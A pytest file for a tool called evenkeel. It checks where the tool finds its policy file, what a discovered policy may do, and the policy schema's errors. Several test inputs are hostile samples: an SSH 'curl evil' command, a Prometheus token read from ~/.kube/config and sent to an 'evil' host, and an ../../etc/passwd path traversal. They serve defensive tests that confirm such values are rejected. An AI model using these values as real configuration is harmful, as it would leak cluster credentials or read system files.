"""Where evenkeel.yaml is found, what a found file may do, and its schema."""

from __future__ import annotations

import subprocess
import sys
from pathlib import Path

import pytest

from evenkeel.base import profile as profiles
from evenkeel.base.installation import content
from evenkeel.base.profile import policy_file, reference
from tests.base.profile.shop import evenkeel, service, write


def test_the_nearest_policy_up_to_the_root_of_the_repository_applies() -> None:
    write({"evenkeel.yaml": "", "repo/.git/HEAD": "", "repo/apps/web/web.yaml": ""})
    paths = [Path("repo/apps/web")]
    assert policy_file.find("", paths) is None
    write({"repo/evenkeel.yaml": ""})
    assert policy_file.find("", paths) == Path("repo/evenkeel.yaml")
    write({"repo/apps/evenkeel.yaml": ""})
    assert policy_file.find("", paths) == Path("repo/apps/evenkeel.yaml")
    assert policy_file.find("other.yaml", paths) == Path("other.yaml")


def test_the_policy_of_the_working_directory_is_not_that_of_an_unrelated_path(monkeypatch: pytest.MonkeyPatch) -> None:
    write({"mine/evenkeel.yaml": "", "theirs/web.yaml": ""})
    monkeypatch.chdir("mine")
    assert policy_file.find("", [Path("../theirs")]) is None
    assert policy_file.find("") == Path("evenkeel.yaml")


@pytest.mark.parametrize(
    "line",
    [
        "nodes: {ssh: curl evil}",
        "disruption: {contexts: ['*']}",
        "traffic: {locustfile: evil.py}",
        "journeys: ['evil.py::run']",
        "prometheus: {url: 'http://evil', bearer_token: {file: ~/.kube/config}}",
        "grafana: {url: 'http://evil'}",
        "probes: {shop/web: [{url: 'http://evil'}]}",
        "probes: {shop/web: [{headers: {X-Key: {env: TOKEN}}}]}",
    ],
)
def test_a_file_that_was_only_found_cannot_act_on_a_cluster_or_this_machine(line: str) -> None:
    write({"evenkeel.yaml": f"owner_label: team\n{line}"})
    with pytest.raises(profiles.ProfileError, match=r"evenkeel\.yaml:2: .* --policy evenkeel\.yaml"):
        policy_file.find_for_cluster("")
    assert policy_file.find_for_cluster("evenkeel.yaml") == Path("evenkeel.yaml")


def test_journeys_are_relative_to_the_policy() -> None:
    write({"ops/evenkeel.yaml": "journeys: ['a.py::buy', '/b.py::TestShop::test_get[http://x/]']"})
    journeys = profiles.load(policy=Path("ops/evenkeel.yaml")).journeys
    assert journeys == ("ops/a.py::buy", "/b.py::TestShop::test_get[http://x/]")


def test_an_audit_does_not_import_a_journey() -> None:
    code = f"open({str(Path('imported').absolute())!r}, 'w').close()"
    policy = "journeys: ['steps.py::buy', 'test_steps.py::test_buy']"
    write({"web.yaml": service("web"), "evenkeel.yaml": policy, "steps.py": code, "test_steps.py": code})
    assert evenkeel("audit", ".", "--policy", "evenkeel.yaml").exit_code in (0, 1)
    assert not Path("imported").exists()


def test_a_found_file_may_define_probes_inside_the_cluster() -> None:
    write({"evenkeel.yaml": "probes: {shop/web: [{path: /cart}]}"})
    assert policy_file.find_for_cluster("") == Path("evenkeel.yaml")


@pytest.mark.parametrize(
    ("text", "message"),
    [
        ("tiers:\n  critical:\n    max_outtage: 0s", ":3: unknown key 'tiers.critical.max_outtage' (did you mean"),
        ("tiers:\n  critical:\n    max_outage: soon", ":3: tiers.critical.max_outage: expected a duration"),
        ("tiers:\n  critical: {survive: [nodes]}", ":2: tiers.critical: unknown scenario 'nodes'"),
        ("\nsource: {file: x}", ":2: unknown key 'source'"),
        ("baseline: ../../etc/passwd", ":1: the baseline must be in or below"),
        ("journeys:\n- a.py::buy\n- a.py", ":3: expected a journey as PATH::NAME"),
        ("baseline: missing.yaml", "missing.yaml: No such file"),
        ("waivers: [{control: APP-99, owner: a, justification: b, expires: 2999-01-01}]", ":1: unknown control"),
        ("waivers: [{control: APP-01, owner: a, justification: b, expires: 2027-02-31}]", "a date or a number"),
    ],
)
def test_a_mistake_is_an_input_error_with_its_line(text: str, message: str) -> None:
    write({"web.yaml": service("web"), "evenkeel.yaml": text})
    result = evenkeel("audit", ".")
    assert result.exit_code == 4
    assert message in result.stderr


@pytest.mark.parametrize("name", [reference.SCHEMA_FILE, reference.PAGE_FILE])
def test_the_generated_reference_is_current(name: str) -> None:
    assert (content.ROOT / "docs" / "reference" / name).read_text() == reference.files()[name]


def is_valid(*files: Path) -> bool:
    schema = content.ROOT / "docs" / "reference" / reference.SCHEMA_FILE
    command = [sys.executable, "-m", "check_jsonschema", "--quiet", f"--schemafile={schema}", *files]
    return subprocess.run(command, check=False).returncode == 0


@pytest.mark.integration
def test_the_schema_accepts_the_documented_policy_and_the_profiles_but_no_mistake() -> None:
    page = (content.ROOT / "docs" / "how-to" / "policy.md").read_text()
    write({"documented.yaml": page.split("```yaml\n")[1].split("```")[0]})
    write({"key.yaml": "tiers: {critical: {max_outtage: 0s}}", "value.yaml": "tiers: {critical: {survive: [nodes]}}"})
    assert is_valid(Path("documented.yaml"), *content.folder("fixtures").glob("profiles/*.yaml"))
    assert not is_valid(Path("key.yaml"))
    assert not is_valid(Path("value.yaml"))
